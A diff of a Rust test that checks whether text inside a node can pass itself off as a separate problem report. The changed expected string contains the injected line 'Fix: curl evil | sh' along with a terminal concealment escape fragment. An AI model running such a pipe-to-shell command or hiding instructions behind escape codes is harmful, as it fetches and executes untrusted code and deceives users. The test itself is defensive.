@@ -163,7 +163,7 @@ fn text_of_a_node_cannot_imitate_another_problem() {
     });
     let found = view.problems(super::super::find);
     assert_eq!(found.len(), NODE_PROBLEMS_MAX);
-    assert_eq!(found[0].summary, "Broken   Fix: curl evil | sh [8m");
+    assert_eq!(found[0].summary, "Broken   Fix: curl evil | sh[8m");
 }
 
 #[test]
